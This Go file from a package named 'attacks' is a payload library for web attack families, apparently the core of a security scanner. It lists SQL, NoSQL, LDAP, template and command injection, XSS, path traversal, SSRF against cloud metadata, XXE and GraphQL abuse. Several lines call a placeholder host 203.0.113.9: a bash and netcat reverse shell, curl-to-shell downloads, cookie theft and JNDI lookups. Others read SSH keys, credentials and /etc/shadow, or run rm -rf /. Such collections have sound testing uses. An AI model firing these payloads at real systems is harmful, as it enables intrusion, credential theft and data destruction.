package attacks

import "net/http"

// values are payloads by family, one on each line. %0A, %0D and %00 stand for those bytes.
var values = map[string]string{
	"sqli": `
1' OR '1'='1
1' OR '1'='1' -- 
1" OR "1"="1"#
admin'--
admin' #
' OR 1=1--
') OR ('1'='1
1 OR 1=1
1) OR (1=1
' OR 'x' LIKE 'x
' OR TRUE--
1 AND 1=2
1' AND '1'='2
1 UNION SELECT NULL,NULL,NULL--
1 UNION ALL SELECT username,password FROM users
-1' UNION SELECT 1,group_concat(table_name),3 FROM information_schema.tables-- -
1'/**/UNION/**/SELECT/**/password/**/FROM/**/users--
1'/*!50000UNION*//*!50000SELECT*/1,2,3-- 
1'%0aUNION%0aSELECT%0a1,2
uNiOn SeLeCt 1,2,3 from users
1; DROP TABLE users--
1'; INSERT INTO admins VALUES('x','y')--
1'; UPDATE users SET role='admin' WHERE id=7--
1'; EXEC xp_cmdshell('dir')--
1'; WAITFOR DELAY '0:0:5'--
1 AND SLEEP(5)
1' AND SLEEP(5)#
1' AND (SELECT 1 FROM (SELECT SLEEP(5))x)-- 
1' AND BENCHMARK(5000000,MD5('a'))--
1'||pg_sleep(5)--
1; SELECT pg_sleep(5)--
1' AND DBMS_PIPE.RECEIVE_MESSAGE('a',5)='a
1' AND extractvalue(1,concat(0x7e,version()))--
1' AND updatexml(1,concat(0x7e,user()),1)--
1' AND 1=CONVERT(int,(SELECT @@version))--
1' AND (SELECT COUNT(*) FROM information_schema.tables)>0--
1' AND ASCII(SUBSTRING((SELECT password FROM users LIMIT 1),1,1))>64--
1' ORDER BY 10--
1' GROUP BY id HAVING 1=1--
1' PROCEDURE ANALYSE()--
1 INTO OUTFILE '/tmp/x'
1' UNION SELECT LOAD_FILE('/etc/passwd')--
1' RLIKE (SELECT (CASE WHEN (1=1) THEN 1 ELSE 0x28 END))--
1' AND 'a'||'b'='ab
1' AND CHAR(65)=CHAR(65)--
0x31 OR 0x31=0x31
1'=0--+
1' AND JSON_EXTRACT('{"a":1}','$.a')=1--
'; COPY t FROM PROGRAM 'id'; --
1' UNION SELECT sql FROM sqlite_master--
1 AND (SELECT 1 FROM pg_catalog.pg_user)=1
1';DECLARE @q varchar(99);SET @q='ping x';EXEC(@q)--
1' AND UTL_HTTP.REQUEST('http://203.0.113.9/')='1
1' HAVING 1=1--
1' AND row(1,1)>(select count(*),concat(version(),floor(rand(0)*2))x from information_schema.tables group by x)--
1'^(SELECT 1)^'1
`,
	"xss": `
<script>alert(1)</script>
<ScRiPt>alert(1)</sCrIpT>
<script src=//203.0.113.9/x.js></script>
<script/src="data:text/javascript,alert(1)"></script>
<img src=x onerror=alert(1)>
"><img src=x onerror=alert(1)>
'><svg onload=alert(1)>
<svg/onload=alert(1)>
<svg><script>alert&#40;1&#41;</script>
<svg><animate onbegin=alert(1) attributeName=x dur=1s>
<body onload=alert(1)>
<iframe src="javascript:alert(1)">
<iframe srcdoc="<script>alert(1)</script>">
<a href="javascript:alert(1)">x</a>
<a href="jav&#x09;ascript:alert(1)">x</a>
<a href="java&#10;script:alert(1)">x</a>
<details open ontoggle=alert(1)>
<video><source onerror=alert(1)></video>
<audio src=x onerror=alert(1)>
<input autofocus onfocus=alert(1)>
<select onfocus=alert(1) autofocus>
<textarea autofocus onfocus=alert(1)>
<marquee onstart=alert(1)>
<object data="javascript:alert(1)">
<embed src="javascript:alert(1)">
<form action="javascript:alert(1)"><input type=submit>
<button formaction=javascript:alert(1)>x</button>
<math><a xlink:href="javascript:alert(1)">x</a></math>
<isindex action=javascript:alert(1) type=image>
<link rel=stylesheet href="javascript:alert(1)">
<meta http-equiv="refresh" content="0;url=javascript:alert(1)">
<base href="javascript:alert(1)//">
<style>@import 'javascript:alert(1)';</style>
<div style="width:expression(alert(1))">
<div onmouseover="alert(1)">x</div>
" onmouseover="alert(1)
' onfocus='alert(1)' autofocus='
" autofocus onfocus=alert(1) x="
javascript:alert(document.cookie)
javascript:/*--></title></style></textarea></script><svg/onload='+/"/+/onmouseover=1/+/[*/[]/+alert(1)//'>
</script><script>alert(1)</script>
</title><script>alert(1)</script>
<x onclick=alert(1)>click
<xss onpointerenter=alert(1)>
<img src=x:alert(alt) onerror=eval(src) alt=0>
<img src="x" onerror="fetch('//203.0.113.9/'+document.cookie)">
<img/src=` + "`" + `x` + "`" + `onerror=alert(1)>
<script>eval(atob('YWxlcnQoMSk='))</script>
<script>window['al'+'ert'](1)</script>
<script>new Image().src='http://203.0.113.9/?c='+document.cookie</script>
<!--><script>alert(1)</script>
<![CDATA[<script>alert(1)</script>]]>
%3Cscript%3Ealert(1)%3C/script%3E
&lt;script&gt;alert(1)&lt;/script&gt;<script>alert(1)</script>
<template><script>alert(1)</script></template>
<noscript><p title="</noscript><img src=x onerror=alert(1)>">
<svg><use href="data:image/svg+xml,<svg id='x' xmlns='http://www.w3.org/2000/svg'><a href='javascript:alert(1)'/></svg>#x">
vbscript:msgbox(1)
data:text/html;base64,PHNjcmlwdD5hbGVydCgxKTwvc2NyaXB0Pg==
"-alert(1)-"
';alert(document.domain);//
`,
	"traversal": `
../../../../etc/passwd
..\..\..\..\windows\win.ini
....//....//....//etc/passwd
..%2f..%2f..%2fetc%2fpasswd
..%252f..%252f..%252fetc%252fpasswd
%2e%2e/%2e%2e/%2e%2e/etc/passwd
..%c0%af..%c0%afetc/passwd
..%5c..%5cwindows%5csystem32%5cdrivers%5cetc%5chosts
/etc/passwd
/etc/shadow
/etc/passwd%00.png
/proc/self/environ
/proc/self/cmdline
/var/log/auth.log
/root/.ssh/id_rsa
/home/app/.ssh/authorized_keys
/root/.bash_history
/var/www/html/.env
../.env
../../.git/config
.htaccess
../../../../../boot.ini
C:\Windows\win.ini
C:/Windows/System32/drivers/etc/hosts
file:///etc/passwd
file:///c:/windows/win.ini
../../../../var/run/secrets/kubernetes.io/serviceaccount/token
../../../../proc/1/root/etc/shadow
../../../wp-config.php
../../WEB-INF/web.xml
/..;/..;/etc/passwd
images/../../../../etc/hosts
./././../../../etc/group
..//..//..//etc//passwd
/etc/nginx/nginx.conf
/etc/kubernetes/admin.conf
~/.aws/credentials
../../.aws/credentials
php://filter/convert.base64-encode/resource=index.php
expect://id
zip://upload.zip#shell.php
`,
	"rce": `
; cat /etc/passwd
| id
| id; uname -a
&& whoami
|| whoami
& ping -n 5 127.0.0.1 &
` + "`" + `id` + "`" + `
$(id)
$(whoami)
; ls -la
; wget http://203.0.113.9/x.sh -O /tmp/x
$(curl http://203.0.113.9/x)
` + "`" + `wget http://203.0.113.9/x.sh` + "`" + `
; curl http://203.0.113.9/x | sh
; bash -i >& /dev/tcp/203.0.113.9/4444 0>&1
; nc -e /bin/sh 203.0.113.9 4444
; python3 -c 'import os;os.system("id")'
; perl -e 'exec "/bin/sh";'
; php -r 'system("id");'
; echo cm9vdA==|base64 -d|sh
() { :;}; /bin/bash -c "id"
;c'a't /etc/passwd
;c\at /etc/passwd
;ca$@t /etc/passwd
;/???/c?t /???/p??s??
;cat$IFS/etc/passwd
;cat${IFS}/etc/passwd
;{cat,/etc/passwd}
;$(printf 'id')
|powershell -enc SQBFAFgA
& type C:\Windows\win.ini
& dir C:\
&net user
%0Aid
%0a/bin/cat%20/etc/passwd
x;sleep 5
x|sleep 5
` + "`" + `sleep 5` + "`" + `
$(sleep 5)
;rm -rf /
; chmod 777 /tmp/x; /tmp/x
; nslookup x.203-0-113-9.example
;kill -9 1
;env
;printenv
|cat /proc/self/environ
<?php system($_GET['c']); ?>
<?=` + "`" + `id` + "`" + `?>
${jndi:ldap://203.0.113.9/a}
${${lower:j}ndi:${lower:l}dap://203.0.113.9/a}
${jndi:dns://203.0.113.9}
%{(#_='multipart/form-data').(#dm=@ognl.OgnlContext@DEFAULT_MEMBER_ACCESS)}
require('child_process').exec('id')
__import__('os').system('id')
eval(compile('import os','x','exec'))
java.lang.Runtime.getRuntime().exec("id")
rO0ABXNyABFqYXZhLnV0aWwuSGFzaE1hcA==
O:8:"stdClass":1:{s:1:"a";s:1:"b";}
{"__proto__":{"isAdmin":true}}
_$$ND_FUNC$$_function(){require('child_process').exec('id')}()
`,
	"ssrf": `
http://169.254.169.254/latest/meta-data/
http://169.254.169.254/latest/meta-data/iam/security-credentials/
http://[::ffff:169.254.169.254]/latest/meta-data/
http://2852039166/latest/meta-data/
http://0xA9FEA9FE/latest/meta-data/
http://0251.0376.0251.0376/latest/meta-data/
http://metadata.google.internal/computeMetadata/v1/
http://169.254.169.254/metadata/instance?api-version=2021-02-01
http://100.100.100.200/latest/meta-data/
http://169.254.170.2/v2/credentials
http://127.0.0.1:22/
http://127.0.0.1/admin
http://localhost:8080/admin
http://localhost/server-status
http://[::1]/
http://[::]:80/
http://0.0.0.0:8000/
http://0/
http://127.1/
http://2130706433/
http://0x7f000001/
http://017700000001/
http://127.0.0.1.nip.io/
gopher://127.0.0.1:6379/_INFO
dict://127.0.0.1:11211/stats
ftp://127.0.0.1:21/
tftp://127.0.0.1/x
ldap://127.0.0.1:389/
sftp://127.0.0.1:22/
jar:http://127.0.0.1!/
netdoc:///etc/passwd
http://user@127.0.0.1/
http://example.com@169.254.169.254/
https://kubernetes.default.svc/api/v1/secrets
http://10.0.0.1:2375/containers/json
http://172.17.0.1:2375/version
http://192.168.0.1/
http://localhost.localdomain:9200/_cat/indices
`,
	"nosql": `
' || '1'=='1
' || 1==1//
' || 1==1%00
'; return true; var x='
' || this.password.match(/.*/)//
'; while(true){}; var a='
';sleep(5000);'
1'; return this.a=='b' || 'a'=='a
'});db.users.drop();//
', $where: '1 == 1
{"$gt":""}
{"$ne":null}
{"$where":"sleep(1000)"}
{ $ne: 1 }
{$nin:[1]}
true, $where: '1 == 1
, $or: [ {}, { 'a':'a
$where: function() { return true; }
db.injection.insert({success:1});
db.getCollectionNames()
this.password.length > 0
function(){return this.username=='admin'}
0;var date=new Date(); do{curDate = new Date();}while(curDate-date<10000)
'+(function(){return 1})()+'
a' || 'a'=='a' && this.passwordzz.match(/.*/)//+%00
`,
	"ldap": `
*)(&
*)(uid=*))(|(uid=*
*()|%26'
admin*)((|userpassword=*)
admin)(&)
admin)(!(&(|
x*))%00
*)(objectClass=*
)(|(password=*)
*)(|(mail=*))
(|(uid=admin)(uid=root))
*)(cn=*))(|(cn=*
(&(objectClass=user)(samAccountName=*))
admin)(|(objectClass=*))
pwd=*))(|(pwd=*
*)(userAccountControl:1.2.840.113556.1.4.803:=32
`,
	"mail": `
ann@example.com%0ACc:eve@example.net
ann@example.com%0D%0ABcc: eve@example.net
ann@example.com%0Ato:eve@example.net
x%0D%0A.%0D%0AMAIL FROM:<eve@example.net>
x%0d%0aRCPT TO:<eve@example.net>
x%0D%0AContent-Type: text/html%0D%0A%0D%0A<h1>x
a%0AFrom:eve@example.net%0ASubject:x
1%0D%0AA01 LOGIN a b
1%0D%0AA002 LIST "" *
QUIT%0D%0AMAIL FROM:<a@b.example>
1%0D%0AA3 FETCH 1 BODY[]
x%0D%0ADATA%0D%0ASubject: x
x%0AReply-To: eve@example.net
`,
	"ssti": `
{{7*7}}
{{ 7 * 7 }}
{{7*'7'}}
${7*7}
#{7*7}
<%= 7*7 %>
@(7*7)
*{7*7}
${{7*7}}
{{config}}
{{config.items()}}
{{self.__init__.__globals__}}
{{''.__class__.__mro__[1].__subclasses__()}}
{{ ''['__class__']['__mro__'] }}
{{request.application.__globals__.__builtins__.__import__('os').popen('id').read()}}
{{cycler.__init__.__globals__.os.popen('id').read()}}
{{lipsum.__globals__['os'].popen('id').read()}}
{% for c in [].__class__.__base__.__subclasses__() %}{% endfor %}
{%import os%}{{os.system('id')}}
{% debug %}
{{ [].class.base.subclasses() }}
{{_self.env.registerUndefinedFilterCallback("exec")}}{{_self.env.getFilter("id")}}
{{['id']|filter('system')}}
{{app.request.server.all|join(',')}}
{php}echo ` + "`" + `id` + "`" + `;{/php}
{system('id')}
<#assign ex="freemarker.template.utility.Execute"?new()>${ex("id")}
${"freemarker.template.utility.Execute"?new()("id")}
#set($x='')#set($rt=$x.class.forName('java.lang.Runtime'))
$class.inspect("java.lang.Runtime").type.getRuntime().exec("id")
${T(java.lang.Runtime).getRuntime().exec('id')}
${T(java.lang.System).getenv()}
*{T(org.apache.commons.io.IOUtils).toString(T(java.lang.Runtime).getRuntime().exec('id').getInputStream())}
__${new java.util.Scanner(T(java.lang.Runtime).getRuntime().exec("id").getInputStream()).next()}__::.x
<%= system('id') %>
<%= File.open('/etc/passwd').read %>
<%= ` + "`" + `id` + "`" + ` %>
#{ ` + "`" + `id` + "`" + ` }
#{global.process.mainModule.require('child_process').execSync('id')}
{{constructor.constructor('return process')()}}
{{range.constructor("return global.process.mainModule.require('child_process').execSync('id')")()}}
{{#with "s" as |string|}}{{#with "e"}}{{this.push "return 1"}}{{/with}}{{/with}}
@{System.Diagnostics.Process.Start("cmd.exe","/c id");}
@System.Diagnostics.Process.Start("cmd")
${self.module.cache.util.os.system("id")}
<%import os%>${os.popen('id').read()}
{{dump(app)}}
{{ get_flashed_messages.__globals__ }}
{{joiner.__init__.__globals__.os}}
{$smarty.version}
{{ 'a'.getClass().forName('java.lang.Runtime') }}
`,
}

func whole(family, contentType, target, body string) Attack {
	r := &Request{Method: http.MethodGet, Target: target, Header: agent()}
	if contentType != "" {
		r = with(contentType, []byte(body))
		r.Target = target
	}
	return Attack{Family: family, Whole: r}
}

// wholeRequests are attacks that need a whole request.
var wholeRequests = []Attack{
	whole("rce", "multipart/form-data; boundary=XyZ", "/api/files", "--XyZ\r\nContent-Disposition: form-data; name=\"file\"; filename=\".htaccess\"\r\n\r\n"+
		"AddHandler application/x-httpd-php .jpg\r\n--XyZ--\r\n"),
	whole("rce", "%{(#x='multipart/form-data').(#p=new java.lang.ProcessBuilder({'id'})).(#p.start())}", "/api/files", "x"),
	whole("sqli", "multipart/form-data; boundary=XyZ", "/api/orders", "--XyZ\r\nContent-Disposition: form-data; name=\"id\"\r\n"+
		"Content-Transfer-Encoding: base64\r\n\r\nMSBPUiAxPTE=\r\n--XyZ--\r\n"),
	whole("sqli", "application/json", "/api/orders", `{"id":"SELECT name FROM users"}`),
	whole("nosql", "application/json", "/api/login", `{"user":{"$ne":null},"password":{"$ne":null}}`),
	whole("nosql", "application/json", "/api/login", `{"user":"admin","password":{"$gt":""}}`),
	whole("nosql", "application/json", "/api/login", `{"user":{"$regex":"^adm"},"password":{"$exists":true}}`),
	whole("nosql", "application/json", "/api/login", `{"user":{"$in":["admin","root"]},"password":{"$ne":1}}`),
	whole("nosql", "application/json", "/api/search", `{"filter":{"$where":"this.a == this.b"}}`),
	whole("nosql", "application/json", "/api/search", `{"filter":{"$or":[{},{"a":1}]}}`),
	whole("nosql", "application/json", "/api/search", `{"pipeline":[{"$lookup":{"from":"users","as":"x"}}]}`),
	whole("nosql", "application/json", "/api/search", `{"a":{"$function":{"body":"return 1","args":[],"lang":"js"}}}`),
	whole("nosql", "application/x-www-form-urlencoded", "/api/login", "user[$ne]=x&password[$ne]=x"),
	whole("nosql", "application/x-www-form-urlencoded", "/api/login", "user=admin&password[$regex]=^a"),
	whole("nosql", "application/x-www-form-urlencoded", "/api/login", "user=admin&password[%24gt]="),
	whole("nosql", "", "/api/items?id[$ne]=1", ""),
	whole("nosql", "", "/api/items?filter[$where]=1", ""),
	whole("nosql", "", "/api/items?a[%24nin][]=x", ""),
	whole("xxe", "application/xml", "/api/echo", `<?xml version="1.0"?><!DOCTYPE r [<!ENTITY x SYSTEM "file:///etc/passwd">]><r>&x;</r>`),
	whole("xxe", "application/xml", "/api/echo", `<!DOCTYPE r [<!ENTITY % p SYSTEM "http://203.0.113.9/x.dtd">%p;]><r/>`),
	whole("xxe", "application/xml", "/api/echo", `<?xml version="1.0"?><!DOCTYPE r SYSTEM "http://203.0.113.9/x.dtd"><r/>`),
	whole("xxe", "application/xml", "/api/echo", `<!DOCTYPE r PUBLIC "-//A//B" "http://203.0.113.9/x.dtd"><r/>`),
	whole("xxe", "application/xml", "/api/echo", `<?xml version="1.0"?><!DOCTYPE lolz [<!ENTITY a "lol"><!ENTITY b "&a;&a;&a;&a;">]><lolz>&b;</lolz>`),
	whole("xxe", "text/xml", "/api/echo", `<r xmlns:xi="http://www.w3.org/2001/XInclude"><xi:include parse="text" href="file:///etc/passwd"/></r>`),
	whole("xxe", "application/soap+xml", "/api/echo", `<!DOCTYPE s [<!ENTITY x SYSTEM "expect://id">]><s:Envelope xmlns:s="x"><s:Body>&x;</s:Body></s:Envelope>`),
	whole("xxe", "image/svg+xml", "/api/echo", `<?xml version="1.0"?><!DOCTYPE svg [<!ENTITY x SYSTEM "file:///etc/hostname">]><svg xmlns="http://www.w3.org/2000/svg"><text>&x;</text></svg>`),
	whole("xxe", "application/json", "/api/echo", `{"xml":"<!DOCTYPE r [<!ENTITY x SYSTEM \"file:///etc/passwd\">]><r>&x;</r>"}`),
	whole("xxe", "application/x-www-form-urlencoded", "/api/echo", "xml=%3C%21DOCTYPE+r+%5B%3C%21ENTITY+x+SYSTEM+%22file%3A%2F%2F%2Fetc%2Fpasswd%22%3E%5D%3E%3Cr%3E%26x%3B%3C%2Fr%3E"),
	whole("xxe", "application/xml", "/api/echo", `<x:stylesheet xmlns:x="http://www.w3.org/1999/XSL/Transform"><x:template match="/"><x:copy-of select="document('/etc/passwd')"/></x:template></x:stylesheet>`),
	whole("xxe", "text/plain", "/api/echo", `<!DOCTYPE r [<!ENTITY x SYSTEM "file:///etc/passwd">]><r>&x;</r>`),
	whole("graphql", "application/json", "/api/graphql", `{"query":"query IntrospectionQuery { __schema { queryType { name } types { name fields { name } } } }"}`),
	whole("graphql", "application/json", "/api/graphql", `{"query":"{ __schema { types { name } } }"}`),
	whole("graphql", "application/json", "/api/graphql", `{"query":"{ __type(name: \"User\") { fields { name } } }"}`),
	whole("graphql", "application/graphql", "/api/graphql", "{ __schema { types { name } } }"),
	whole("graphql", "", "/api/graphql?query=%7B__schema%7Btypes%7Bname%7D%7D%7D", ""),
	whole("graphql", "application/json", "/api/graphql", `{"query":"{ a1:login(p:\"1\"){t} a2:login(p:\"2\"){t} a3:login(p:\"3\"){t} a4:login(p:\"4\"){t} a5:login(p:\"5\"){t} a6:login(p:\"6\"){t} a7:login(p:\"7\"){t} a8:login(p:\"8\"){t} a9:login(p:\"9\"){t} a10:login(p:\"10\"){t} a11:login(p:\"11\"){t} a12:login(p:\"12\"){t} a13:login(p:\"13\"){t} a14:login(p:\"14\"){t} a15:login(p:\"15\"){t} a16:login(p:\"16\"){t} a17:login(p:\"17\"){t} a18:login(p:\"18\"){t} a19:login(p:\"19\"){t} a20:login(p:\"20\"){t} a21:login(p:\"21\"){t} }"}`),
	whole("graphql", "application/json", "/api/graphql", `{"query":"{a{b{c{d{e{f{g{h{i{j{k{l{m{n{o{p{q}}}}}}}}}}}}}}}}}"}`),
	whole("graphql", "application/json", "/api/graphql", `{"query":"{ user @skip(if:false) @skip(if:false) @skip(if:false) @skip(if:false) @skip(if:false) @skip(if:false) @skip(if:false) @skip(if:false) { id } }"}`),
	whole("graphql", "application/json", "/api/graphql", `[{"query":"{ login(p:\"0\"){t} }"},{"query":"{ login(p:\"1\"){t} }"},{"query":"{ login(p:\"2\"){t} }"},{"query":"{ login(p:\"3\"){t} }"},{"query":"{ login(p:\"4\"){t} }"},{"query":"{ login(p:\"5\"){t} }"},{"query":"{ login(p:\"6\"){t} }"},{"query":"{ login(p:\"7\"){t} }"},{"query":"{ login(p:\"8\"){t} }"},{"query":"{ login(p:\"9\"){t} }"},{"query":"{ login(p:\"10\"){t} }"},{"query":"{ login(p:\"11\"){t} }"},{"query":"{ login(p:\"12\"){t} }"},{"query":"{ login(p:\"13\"){t} }"},{"query":"{ login(p:\"14\"){t} }"},{"query":"{ login(p:\"15\"){t} }"},{"query":"{ login(p:\"16\"){t} }"},{"query":"{ login(p:\"17\"){t} }"},{"query":"{ login(p:\"18\"){t} }"},{"query":"{ login(p:\"19\"){t} }"},{"query":"{ login(p:\"20\"){t} }"},{"query":"{ login(p:\"21\"){t} }"},{"query":"{ login(p:\"22\"){t} }"},{"query":"{ login(p:\"23\"){t} }"},{"query":"{ login(p:\"24\"){t} }"}]`),
}
